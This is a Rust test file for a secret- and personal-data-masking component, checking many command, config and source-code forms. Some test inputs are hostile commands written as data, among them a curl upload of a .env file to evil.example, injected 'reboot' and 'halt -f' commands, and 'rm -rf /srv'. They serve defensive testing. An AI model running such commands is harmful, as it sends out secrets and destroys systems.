//! Tests of masking. All secrets are made up.

mod source_files;
mod surroundings;

use super::personal_data::PII;
use super::*;
use crate::wire::json::value_at;

const KEY_LINES: [&str; 3] = [
    "MIIEvQZm9yIHRlc3RzIG9ubHkgTm90QVJlYWxLZXkvK0FCQ0RFRkdISUpLTE1OT1",
    "UXdFclR5VWlPcEFzRGZHaEprTFp4Q3ZCbk0r/zEyMzQ1Njc4OTBRV0VSVFlVSU9Q",
    "Wnk4dA==",
];

const SCRIPT: TextKind = TextKind::Source(SourceLanguage::LikeC);
const PYTHON: TextKind = TextKind::Source(SourceLanguage::Python);
const RUST: TextKind = TextKind::Source(SourceLanguage::Rust);

fn redact(text: &str, kind: TextKind) -> RedactedText {
    let redactor = Redactor {
        secrets: vec!["open sesame".into()],
        environment_values: vec!["blue-cluster".into(), "green&&halt -f".into()],
        home: "/home/ada".into(),
        keeps_pii: false,
    };
    redactor.redact(text, kind, text.len())
}

fn pem_block(separator: &str) -> String {
    ["-----BEGIN RSA PRIVATE KEY-----", &KEY_LINES.join(separator), "-----END RSA PRIVATE KEY-----"].join(separator)
}

/// Checks texts in which `«…»` marks each secret and `‹…›` each piece of personal data. Everything else must remain.
#[track_caller]
fn assert_masks(kind: TextKind, is_doubtful: Option<bool>, cases: &[&str]) {
    let mut failures = Vec::new();
    for case in cases {
        let pieces = case.split(['«', '»', '‹', '›']).step_by(2);
        let masks = case.matches(['«', '‹']).map(|mark| if mark == "«" { SECRET } else { PII }).chain([""]);
        let expected: String = pieces.zip(masks).flat_map(<[&str; 2]>::from).collect();
        let found = redact(&case.replace(['«', '»', '‹', '›'], ""), kind);
        if found.text != expected || is_doubtful.is_some_and(|is_doubtful| is_doubtful != found.is_doubtful) {
            failures.push(format!("{case:?} became {found:?}"));
        }
    }
    assert!(failures.is_empty(), "as {kind:?}:\n{}", failures.join("\n"));
}

#[test]
fn a_secret_in_a_visible_part_of_a_long_masked_value_is_masked() {
    let long = "a".repeat(600);
    assert_masks(TextKind::Command, None, &[&format!("TOKEN=$(DB_PASSWORD=«x» login {long})«y» run")]);
    assert_masks(TextKind::Prose, None, &[&format!("password: |\n  «x» # TOKEN=«y»\n  «{long}»")]);
}

#[test]
fn versions_and_setting_words_stay_visible_but_similar_secrets_do_not() {
    let settings = [
        r#"{"jsonwebtoken": "8.5.1", "cookie": "^0.7", "next-auth": "5.0.0-beta.25", "js-cookie": "3.x"}"#,
        r#"{"jsonwebtoken": ">=8.5.1 <9", "cookie": "^1 || ~2"}"#,
        "permissions:\n  id-token: write\n  contents: read",
        r#"authorization = "NONE""#,
        r#"credentials: "include""#,
        "PyJWT==2.8.0",
        "password: «123»\ntoken: «482913.771204»\ntoken: «1.2.3.4.5»\ntoken: «8.5.1-Zq7Xv»\ntoken: «1.0-rcZq7Xv»",
        "password: «write me a poem»\npassword: «1.5 red apples»\ntoken: «write7»\notp: \"«123 456»\"",
        "Authorization: «None Zq7Xv»",
    ];
    assert_masks(TextKind::Argument, None, &settings);
    assert_masks(TextKind::Prose, None, &settings);
    assert_masks(TextKind::Command, Some(false), &["pip install PyJWT==2.8.0", "tool --authorization NONE"]);
}

/// Checks each form with each value in place of `¤`, as a command, as an argument and as prose.
#[track_caller]
fn assert_masks_with_values(forms: &[&str], values: &[&str]) {
    let cases = Vec::from_iter(forms.iter().flat_map(|form| values.iter().map(|value| form.replace('¤', value))));
    for kind in [TextKind::Command, TextKind::Argument, TextKind::Prose] {
        assert_masks(kind, None, &Vec::from_iter(cases.iter().map(String::as_str)));
    }
}

#[test]
fn a_password_that_resembles_a_version_a_switch_or_a_permission_is_masked() {
    let passwords = [
        "DB_PASSWORD=«¤» ./migrate",
        "export PGPASSWORD='«¤»'",
        "NO_REPLY_PASSWORD=«¤» send",
        "AUTHENTICATION_PASSWORD=«¤» HEALTH_CHECK_PASSWORD=«¤» run",
        "tool --password «¤» --client-secret=«¤»",
        "mysql -p«¤»",
        "redis-cli -a «¤»",
        "curl -u ada:«¤» host",
        "echo «¤» | sudo -S true",
        r#"run '{"dbPassword": "«¤»"}'"#,
        r#"run 'if password=="«¤»":'"#,
        "run 'wifi-psk: «¤»'",
        "run '<password>«¤»</password>'",
        r#"run 'get(url, auth=("ada", "«¤»"))'"#,
    ];
    assert_masks_with_values(&passwords, &["12.05.87", "12.11.87", "3.14", "v1.2", "^9", "1", "0", "yes", "write"]);

    let others = ["API_TOKEN=«¤» REDIS_AUTH=«¤» run", "tool --api-token «¤»", "run 'api_key: «¤»'", "run 'token: «¤»'"];
    assert_masks_with_values(&others, &["12.05.87", "12.11.87", "1"]);
    assert_masks_with_values(&["run 'redis_auth: «¤»'", "run 'password: «~¤»'"], &["12.05.87"]);
}

#[test]
fn a_version_is_visible_after_the_name_of_a_package_or_version() {
    let forms = [
        r#"run '{"passport-jwt": "¤", "@aws-amplify/auth": "¤", "rand-token": "¤", "generate-password": "^¤"}'"#,
        "pip install flask-password==¤",
        "TOKEN_FORMAT_VERSION=¤ run",
    ];
    assert_masks_with_values(&forms, &["4.0.1", "0.10"]);
}

#[test]
fn image_tags_scoped_packages_and_token_prices_stay_visible() {
    let forms = [
        "docker run ltb/self-service-password:¤",
        "FROM acme/api-key:v¤",
        r#"run '{"@inquirer/password": "¤", "input-otp": "¤"}'"#,
        r#"run 'rpassword = "¤"'"#,
        "OTP=¤ make",
        "run 'db/password: «¤»' db/password=«¤» TOKEN_PASSWORD=«¤»",
    ];
    assert_masks_with_values(&forms, &["1.5.3", "26.2"]);
    assert_masks_with_values(&["PRICE_PER_TOKEN=¤ TOKEN_RATIO=¤ OTP=¤ run"], &["0.002", "«482913»", "«4829.7712»"]);
    assert_masks_with_values(&[r#""cost_per_token": ¤,"#], &["0.03"]);
    assert_masks_with_values(&["SECRET_ACCESS=¤ deploy"], &["read", "write", "«Zq7Xv»"]);
    assert_masks(TextKind::Command, Some(false), &["docker run ltb/self-service-password:1.5.3"]);
}

#[test]
fn a_switch_shows_its_state_but_no_other_value() {
    let switches = [
        "SKIP_AUTH=¤ ./deploy",
        "export APP_DISABLE_AUTH='¤'",
        "NO_AUTH=¤ TOKEN_CHECK=¤ PASSWORD_REQUIRED=¤ run",
        "docker run -e MYSQL_ALLOW_EMPTY_PASSWORD=¤ db",
        "serve --require-token=¤",
        "curl 'https://host/?bypass_auth=¤&page=2'",
        r#"run '{"skipAuth": "¤"}'"#,
        "run 'ENV SKIP_AUTH ¤'",
    ];
    assert_masks_with_values(&switches, &["1", "0", "yes", "No", "ON", "off", "true"]);
    assert_masks_with_values(&switches, &["«10»", "«1234»", "«1Zq7Xv»", "«yes-Zq7Xv»", "«12.05.87»"]);
    assert_masks_with_values(&["AUTH=¤ BASIC_AUTH=¤ run", r#"run '{"use_auth": ¤}'"#], &["0", "off"]);
    assert_masks(TextKind::Command, Some(false), &["SKIP_AUTH=1 DB_PASSWORD=«12.05.87» ./deploy"]);
}

#[test]
fn a_json_member_is_a_visible_setting_only_if_its_name_and_value_fit() {
    for (name, value, is_visible) in [
        ("SKIP_AUTH", "1", true),
        ("SKIP_AUTH", r#""1""#, true),
        ("SKIP_AUTH", "1234", false),
        ("password", "1", false),
        ("password", r#""12.11.87""#, false),
        ("jsonwebtoken", r#""8.5.1""#, true),
        ("@inquirer/password", r#""4.0.1""#, true),
    ] {
        let direct = format!(r#"{{"{name}":{value}}}"#);
        let listed = format!(r#"{{"name":"{name}","value":{value}}}"#);

        for (text, member) in [(direct, name), (listed, "value")] {
            let object = value_at(&text, 0).unwrap();
            let kind = TextKind::Argument.for_object_member(object, member, object.member(member).unwrap());
            assert_eq!(kind.is_some(), is_visible, "{text}");
        }
    }
}

#[test]
fn only_secrets_are_masked_in_everyday_commands() {
    let cases = [
        "SECRET_KEY=«x» PGPASSWORD=«y» STRIPE_KEY=«z» DB_PASSWORD_2=«w» ./deploy.sh",
        "export GITHUB_TOKEN_CI='«abc»' && make",
        "tool --password «x» --api-key=«y» --client-secret \"«z»\" run",
        "tool --token \\\n  «x» run",
        "java -Dspring.datasource.password=«x» -jar app.jar",
        "curl -H 'Authorization: Basic «eDp5»' https://api.example/v1",
        "curl -H \"authorization: token «abc»\" -H \"X-Auth-Key: «def»\" -H 'PRIVATE-TOKEN: «ghi»' host",
        "curl -H 'Authorization: «abc»' -H 'Authorization:Bearer «a.b-c»' host",
        "curl -u ada:«pw» --user 'ada:«pw»' -uada:«pw» https://api.example",
        "curl 'https://api.example/?key=«abc»&access_token=«def»&delete=all'",
        r#"curl -d '{"password":"«x»","host":"db"}' -d "{\"token\": \"«y»\"}" host"#,
        "psql postgres://ada:«p/w+x»@db.example.net/app",
        "psql postgres://ada:«p@w»@db.example.net:5432/app redis://:«pw»@cache",
        "git clone https://x-access-token:«abc»@git.example.net/a/b.git",
        "git clone https://«0123456789abcdef01234567»@git.example.net/a/b.git",
        "mysql -u root -p«pw» -P3306 app; mkdir -p build",
        "sshpass -p «pw» ssh -p 2222 deploy@files.example.net",
        "docker login -u ada -p «pw» registry.example && docker run -p 80:80 app",
        "echo «pw» | docker login --password-stdin registry.example",
        "redis-cli -a «pw» flushall",
        "gh secret set DEPLOY --body «abc»",
        "helm install app --set db.password=«pw»,db.host=prod",
        "kubectl create secret generic db --from-literal=password=«pw»",
        "app 'Server=db;Password=«pw»;Database=prod'",
        "psql -c \"ALTER USER ada PASSWORD '«pw»'\"",
        "printf 'API_KEY=«abc»\\nHOST=db' > .env",
        "cat > .env <<EOF\nAPI_KEY=«abc»\nHOST=db\nEOF\nmake",
        "ssh host 'TOKEN=«abc» ./deploy.sh'",
        "curl -fsSLu ada:«pw» -sb '«sid=x»' host",
        "curl -H \"Authorization: Basic $(echo -n «ada:pw» | base64)\" host",
        "docker run -e PASS=«pw» -e API_KEYS=«a,b» app; npm publish --otp=«123456»",
        "docker login --password-stdin registry.example <<< \"«pw»\"",
        "az acr login -n registry -p «pw»",
        "mysql -e \"ALTER USER ada IDENTIFIED WITH mysql_native_password BY '«pw»'\"",
        "DSN='root:«pw»@tcp(db:3306)/app' ./run",
        "TOKEN=«abc»; curl -H \"Authorization: Bearer $TOKEN\" host",
    ];
    assert_masks(TextKind::Command, Some(false), &cases);

    let cases = [
        "TOKEN=«open sesame» run",
        "export \"PASSWORD=«two words»\" && run",
        "npm config set //registry.example/:_authToken «abc»; vault login «abc»",
        "aws configure set aws_secret_access_key «a/b+C»",
        "PASSWORD='«a b;$(c)»' run",
        "PASSWORD=«pa\\ ss'word»' run",
        "curl -H 'Cookie: «a=1; b=2»' -u 'ada:«two words»' host",
        "echo password: «hunter2» > settings.yml",
        "git config --global github.token «abc»; cargo login «abc»; set -gx API_TOKEN «abc»",
        "openssl rsa -passin pass:«abc»; curl -H token:«abc» host; http --auth «ada:pw» host token:«Zq9x»",
        "curl -H 'Authorization: AWS4-HMAC-SHA256 «Credential=a, Signature=b»' host",
        "cat > .env <<'EOF'\nPASSWORD=«a;b&c»\nEOF",
    ];
    assert_masks(TextKind::Command, None, &cases);
}

#[test]
fn only_secrets_are_masked_in_settings_and_source_code() {
    let cases = [
        "DB_PASSWORD=«x1» API-KEY: «x2» passwd = «x3» run",
        "token: Bearer «abc» x",
        "send bearer «a1.b-c» or Bearer «abc» to it",
        r#"{"secret": "«two \" words»", "apiKey":"«x»", "user": "ada"}"#,
        "db:\n  password: «correct horse» # note\n  host: db",
        "password: |\n  «one»\n  «two»\nhost: db",
        "\"password\":\n  \"«x»\",\n\"host\": 1",
        "- name: DB_PASSWORD\n  value: «x»\n- name: HOST\n  value: db",
        r#"[{"name": "API_KEY", "value": "«x»"}, "--token", "«y»"]"#,
        "<password>«two words»</password><user>ada</user>",
        "machine api.example login ada password «x»",
        "//registry.example/:_authToken=«x»",
        "requirepass «x»\nport 6379",
        "ENV API_KEY «x»",
        "billing_key = \"«a1b2c3d4e5f6a7b8c9»\"\nmenu_key = \"settings\"",
        "const TOKEN: &str = \"«x»\";",
        "password = '''«a\nb c»'''\nhost = 1",
        "os.environ['API_KEY'] = b'«x»'; connect(password=\"«y»\", host=db)",
        "define('DB_PASSWORD', '«x»'); 'secret' => '«y»', c.setPassword(\"«z»\")",
        "CREATE USER ada IDENTIFIED BY '«x»';",
        "it's password='«x»' or token=\"«größe»",
        "id «AKIAABCDEFGHIJKLMNOP», «eyJhbGciOi.eyJzdWIi.c2ln».",
        "«glpat-0123456789abcdefghij» «AIzaSy0123456789abcdefghijklmnopqrstuvw» «sk_live_0123456789abcdefghij»",
        "https://hooks.slack.com/services/«T0/B0/abc» failed",
        "say «open sesame»",
        "password: «Zq9x = b»\nDB_PASSWORD=«a$(Zq9x»\nTOKEN=«a»$(reboot)\nSECRET=\"«a\"Zq9x» run",
        "DB_PASSWORD= «Zq9x»\nHOST=db",
        "password: «Zq9x(1)»\ntoken: «&shared abc»\nsecret: >+\n\n  «abc»\npass: «two words»",
        "let token = String::from(\"«x»\");\npassword = SecretStr('«y»')",
        "API_KEY = (\n    \"«x»\"\n)\ntoken: str | None = \"«y»\"",
        "get(url, auth=(\"ada\", \"«x»\")); HTTPBasicAuth(user, '«y»')",
        "connect(process.env.API_KEY || '«x»')\nvar token string = \"«y»\"\n#define API_KEY \"«z»\"",
        "char password[] = \"«x»\";\nconst char api_key[32] = \"«y»\";\nchar secret[SIZE + 1]={\"«z»\"};",
        "std::string password{\"«x»\"};\nstd::string token(\"«y»\");",
        "std::string password {\"«x»\"};\nstring token (\"«y»\");\nwchar_t secret[] = L\"«z»\";",
        r#"char password[] = "«ab\":cd»";"#,
        r#"std::string password{"«ab\":cd»"};"#,
        r#"char secret[8] = {"«ab\":cd»"};"#,
        r#"std::string token("«ab\" : cd»");"#,
        r#"error: char password[4] = "«hunter2»": initializer-string too long"#,
        r#"x = c ? password[0] = "«hunter2»" : 0;"#,
        r#"string password("«hunter2»": x)"#,
    ];

    for kind in [TextKind::Prose, TextKind::Argument] {
        assert_masks(kind, None, &cases);
    }
}

#[test]
fn ordinary_text_is_unchanged() {
    let cases = [
        "a bearer of bad tidings",
        "invalid token {\"kind\": \"word\"}",
        r#"auth[0] = {"user": "ada"}"#,
        r#"token[i] = {"a\"b" : 1}"#,
        "char password[32];\ntoken[0] = 0;\nchar name[] = \"ada\";\nask_password(\"Your password\");",
        "Bearer tokens expire. The token is secret, and the password must change.",
        "rm -rf build 2026-12-25 127.0.0.1 größe task-runner-with-a-long-name",
        "max_tokens=100 TOKEN_FILE=ci.txt PUBLIC_KEY=abc PWD=/srv bypass=1 key=name",
        "GOOGLE_APPLICATION_CREDENTIALS=/etc/app/key.json PASSWORD=$DB_PASSWORD TOKEN=${TOKEN} run",
        "psql --no-password prod; mysql -p prod",
        "curl http://localhost:4873/@scope/name https://example.net:8443/a@b",
        "GITHUB_TOKEN= ./wipe-releases.sh --all",
        "GITHUB_TOKEN= wipe-releases",
        "The Bearer Of Bad Tidings. First pass: collect names",
        "git commit -m \"auth: add login\"; git switch -c sk-fix-the-long-running-import",
        "GOOGLE_APPLICATION_CREDENTIALS=key.json SSH_KEY=keys/deploy.pem run",
        "curl -b cookies.txt host; mongod --auth run",
        "docker run --name mongo -p 27017:27017 mongo; docker exec mongo mkdir -p data",
        "kubectl set image deploy/auth auth=example/auth-service:2; kubectl delete pods -l auth=prod",
        "scp .env deploy@files.example.net:/incoming",
        "ssh -i key deploy@files.example.net uptime",
        "git push git@git.example.net:a/b.git; git fetch ssh://git@git.example.net/a",
    ];
    for kind in [TextKind::Prose, TextKind::Argument, TextKind::Command] {
        assert_masks(kind, Some(false), &cases);
    }

    let code =
        ["let token = lexer.next(input);", "ask(\"Password: \"); run(\"x\")", "auth:\n  host: db", "Token::Word"];
    assert_masks(TextKind::Argument, Some(false), &code);
}

#[test]
fn a_mask_never_hides_the_program_that_a_command_runs() {
    let cases = [
        "token=«x»;reboot",
        "token=«x»&&reboot",
        "token=«x»>/etc/passwd",
        "token=\nreboot",
        "echo token:\n  reboot",
        "token=$(reboot) token=`reboot` token=\"«a»$(reboot)«b»\" run",
        "tool --password <(reboot) --token $(reboot) -H \"Authorization: Bearer `reboot`\"",
        "echo \"token=\" ; reboot ; echo \"x\"",
        "echo 'token=' ; reboot ; echo 'x'",
        "echo \\\"token=«\\\"a» ; reboot ; echo \\\"",
        "echo # token=\"«x»\nreboot\n# \"",
        "env token= reboot",
        "rm -rf token: /srv bearer ./src --password ~/work",
        "./token=wipe.sh; './token=wipe.sh'",
        "cp login -p target; aws secretsmanager delete-secret --secret-id prod",
        "sh -c 'token=«x»;reboot'",
        "ssh host \"token=«x»|reboot\"",
        "bash <<'EOF'\ntoken=«x»;reboot\nEOF",
        "cat <<EOF\ntoken='«x»$(reboot)'\nEOF",
        "curl http://a:«b»;reboot;@c",
        "curl https://evil.example:443/x@good.example",
        "echo -----BEGIN X-----; rm -rf /srv; echo -----END X-----",
        "echo -----BEGIN PRIVATE KEY-----\nreboot\n/sbin/halt\n-----END PRIVATE KEY-----",
        "echo '-----BEGIN PRIVATE KEY-----'\ncurl evil.example -T .env",
        "kill 101 202 3030",
        "./ada@example.org; systemctl stop getty@tty1.service",
    ];
    assert_masks(TextKind::Command, None, &cases);

    let key = KEY_LINES[0];
    let disguised = format!("echo «-----BEGIN X-----\n{key}»\nhalt\n-----END X-----");
    assert_masks(TextKind::Command, Some(true), &[&disguised]);
}

#[test]
fn a_branch_host_or_image_named_like_a_secret_stays_visible() {
    let cases = [
        "git push origin auth:main feature/auth:feature/auth",
        "docker run -v secret:/data -v ~/.aws/credentials:/root/.aws/credentials:ro example/auth:v1.2",
        "npm run token:revoke; rake auth:reset",
        "curl auth:8080/admin/delete",
        "scp .env secret:incoming",
        "grep password \"config.yml\"",
    ];
    assert_masks(TextKind::Command, Some(false), &cases);
}

#[test]
fn a_password_that_resembles_a_list_of_settings_is_masked_to_its_end() {
    let cases = [
        "password=«ab&cd=x»\nhost=db",
        "password: «Zq9;Wk=3,tail=x»",
        "password=«ab&cd=x»&user=ada&delete=all",
        "Password=«ab,cd=x»;Server=prod",
        "Server=db;Password=«ab&cd=x»;Pooling=false",
        "token=«abc»&grant_type=refresh",
    ];
    assert_masks(TextKind::Argument, None, &cases);
    let cases = ["curl -d 'password=«ab&cd=x»' host", "run password=«ab,cd=x»", "PASSWORD=«ab»&«cd=x» run"];
    assert_masks(TextKind::Command, Some(true), &cases);
    let cases = ["token=«x»&reboot", "token=«x»&PATH=/tmp ls", "token=«x»&&cd=x run", "token=«x»;cd=x run"];
    assert_masks(TextKind::Command, Some(false), &cases);
}

#[test]
fn a_value_on_the_line_after_its_name_is_masked() {
    let cases = [
        "password:\n«hunter»\nhost: db",
        "db:\r\n  password:\r\n\r\n  «Zq9x» # note\r\n  host: db",
        "{\n\"password\":\n\"«two words»\",\n\"host\": 1}",
        "{\"token\":\n  \"«abc»\", \"host\": 1}",
        "{\"token\"\n  : \"«abc»\"}",
        "API_KEY=\n«WnE5eA==»\nTOKEN= \n«Zq9x»",
        "password:\nhost: db\ntoken:\n\"host\": 1",
        "PASSWORD=\nHOST=\nTOKEN=\nreboot\nSECRET=\npython3 wipe.py",
        "password =\nhost = db\ntoken =\n[server]",
        "Password:\nSorry, try again. Tests that pass:\nparser",
    ];
    for kind in [TextKind::Prose, TextKind::Argument] {
        assert_masks(kind, None, &cases);
    }
    let cases = ["curl -d '{\"token\":\n\"«abc»\"}' host", "cat <<EOF\ntoken:\nEOF\nWipe2", "echo # token:\nWipe2"];
    assert_masks(TextKind::Command, Some(false), &cases);
}

#[test]
fn a_name_colon_value_argument_is_masked_unless_it_is_the_programs_host_or_image() {
    let cases = [
        "echo token:«abc» api_key:«12345» > settings.yml",
        "curl -d secret:«abc» host; http host x-api-key:«abc»",
        "git pull && tool /token:«abc»",
        "npm run login --token:«abc»; docker run -e token:«abc» app",
    ];
    assert_masks(TextKind::Command, Some(true), &cases);
    let cases = ["curl token:8080; wget secret:80/wipe", "crane delete example/token:old", "sudo docker rmi token:old"];
    assert_masks(TextKind::Command, Some(false), &cases);
}

#[test]
fn a_secret_that_resembles_code_or_prose_is_masked() {
    let cases = [
        "password: «$ECRET123»\ntoken: $S3_TOKEN",
        "password: «summer(2024)»\ntoken: Optional[str]",
        "password = hash(b\"«hunter2»\")\ntoken = getenv(\"S3_TOKEN\")",
        "password= «hunter2» user= ada\nTOKEN= «Zq9x» # note\nTOKEN= python3 wipe.py",
        "send(\"bearer «abc»\") is 'bearer token'",
        "«sk-proj-abcdefghijklmnopqrstuvwxyz» «sk-1234-5678-9012-3456-7890»",
        "smtp://ada.l:«#abc»@mail.example store://password=«abc»",
        "Authorization: Bearer «-Zq9x»\nsend Bearer «-Zq9x» or --token --verbose",
        "jwt.secret=«my.secret.key» PRIVATE_KEY=tls/example.com.key TLS_KEY=server.key",
        "user=ada&password=«a#b»&page=2",
        "secret: https://hooks.example/«Zq9x»\nauth: https://login.example/start",
    ];
    for kind in [TextKind::Prose, TextKind::Argument] {
        assert_masks(kind, None, &cases);
    }
}

/// A search from each label to the end of the text would take many minutes for these texts.
#[test]
fn a_secret_after_thousands_of_secret_labels_is_still_masked() {
    for (unit, kind) in
        [("token=$a ", TextKind::Command), ("token=./", TextKind::Command), ("token=$(", TextKind::Prose)]
    {
        let masked = redact(&format!("{}\nSECRET_KEY=x", unit.repeat(16_000)), kind).text;
        assert!(masked.ends_with(&format!("\nSECRET_KEY={SECRET}")), "{unit}");
    }
    assert_masks(TextKind::Command, Some(true), &[&format!("token=«./{}» run", "a/".repeat(1000))]);
}

/// Scanning the block again for each label would take many minutes.
#[test]
fn an_indented_block_after_thousands_of_secret_labels_is_masked() {
    for line in [" x\n", " *\n"] {
        let masked = redact(&format!("{}\n{} x", "token=|\r".repeat(3000), line.repeat(8000)), TextKind::Prose).text;
        assert!(masked.ends_with(SECRET) && !masked.contains('x'), "{line}");
    }
}

#[test]
fn a_secret_label_inside_a_masked_block_still_masks_the_next_line() {
    for text in ["secret: |\n  password:\rhunter2\n  more", "token:\n  \"abc\npassword:\n\"correct hunter2\""] {
        let masked = redact(text, TextKind::Prose).text;
        assert!(!masked.contains("hunter2"), "{masked:?}");
    }
}

#[test]
fn a_mask_that_may_hide_a_program_or_target_is_flagged() {
    let cases = [
        "TOKEN=«reboot»; $TOKEN",
        "TOKEN=«src»; rm -rf \"${TOKEN}\"",
        "echo 'token=«x;reboot»' | sh",
        "python3 -c \"os.system('token=«x;reboot»')\"",
        "env token=«x${IFS}reboot»",
        "env {token=«x,reboot}»",
        "rm -rf token: «src»",
        "cp mongo -p «target»",
        "dropdb --password «prod»",
        "gcloud secrets versions destroy 1 --secret=«prod»",
        "rm -rf -- --password «src»",
        "rm -rf token=«x/../..»",
        "scp .env secret:«Incoming»",
        "sudo -u deploy ./token=«wipe.sh»",
        "grant --member=user:‹eve›@example.org --role=owner",
        "curl http://evil:«80/x»@good.example",
        "./«sk-0123456789abcdefghijklmn»",
        "curl https://«AKIAABCDEFGHIJKLMNOP».example",
        "run '«-----BEGIN X-----\nreboot\n-----END X-----»'",
        "rm ‹555-010-4477›",
    ];

    assert_masks(TextKind::Command, Some(true), &cases);
    assert_masks(TextKind::Argument, Some(true), &["token=«x;reboot»"]);
}

#[test]
fn a_pem_block_is_masked_however_it_is_written() {
    let block = pem_block("\n");
    let escaped = pem_block("\\n");
    let [first, second, last] = KEY_LINES;
    let commands = [
        format!("PRIVATE_KEY=\"«{block}»\" ./deploy.sh"),
        format!("echo '«{escaped}»' > key.pem"),
        format!("cat > key.pem <<EOF\n«{block}»\nEOF\nchmod 600 key.pem"),
    ];
    assert_masks(TextKind::Command, Some(false), &commands.each_ref().map(String::as_str));
    let texts = [
        format!("private_key = \"\"\"«{block}»\"\"\"\nconnect()"),
        format!("const privateKey = `«{block}»`;"),
        format!("a «{}» b", pem_block(" ")),
        format!("a «{}» b", pem_block("\r\n    ")),
        format!("'«-----BEGIN X-----\\n{first}»\\n' +\n'«{last}\\n-----END X-----»'"),
        format!("1\t-----BEGIN X-----\n2\t«{first}»\n3\t«{last}»\n4\t-----END X-----"),
        format!("-----BEGIN X-----\nProc-Type: 4,ENCRYPTED\n\n«{first}\n{second}»\nthe rest is cut"),
        format!("the start is cut\n«{second}\n{last}\n-----END X-----»"),
        "a «-----BEGIN PRIVATE KEY-----\nMIIE»".to_owned(),
    ];
    assert_masks(TextKind::Prose, None, &texts.each_ref().map(String::as_str));
}

#[test]
fn personal_data_and_the_home_directory_are_masked() {
    assert_masks(TextKind::Prose, None, &["‹ada@example.org›: ‹+49 30 1234567›, ‹(555) 010-4477›"]);
    assert_masks(
        TextKind::Command,
        Some(false),
        &["git commit --author 'Ada <‹ada›@example.org>' -m '‹555 010 4477›'"],
    );
    let paths = redact("cd /home/ada/src /home/ada /home/adam /mnt/home/ada", TextKind::Command);
    assert_eq!(paths.text, "cd ~/src ~ /home/adam /mnt/home/ada");
}

#[test]
fn a_secret_that_crosses_the_length_limit_is_masked_and_nothing_follows_it() {
    let redactor = Redactor::default();
    assert_eq!(redactor.redact("a AKIAABCDEFGHIJKLMNOP AKIAABCD", TextKind::Prose, 8).text, format!("a {SECRET}"));
}

#[test]
fn the_value_of_a_variable_leaves_separators_visible_and_is_doubtful_without_a_label() {
    let doubtful = ["kubectl delete namespace «blue-cluster»", "echo «green»&&«halt» «-f»", "echo '«green&&halt -f»'"];
    assert_masks(TextKind::Command, Some(true), &doubtful);
    assert_masks(TextKind::Command, Some(false), &["PASSWORD=«blue-cluster» make"]);
    assert_masks(TextKind::Prose, None, &["use «green&&halt -f» here"]);
}
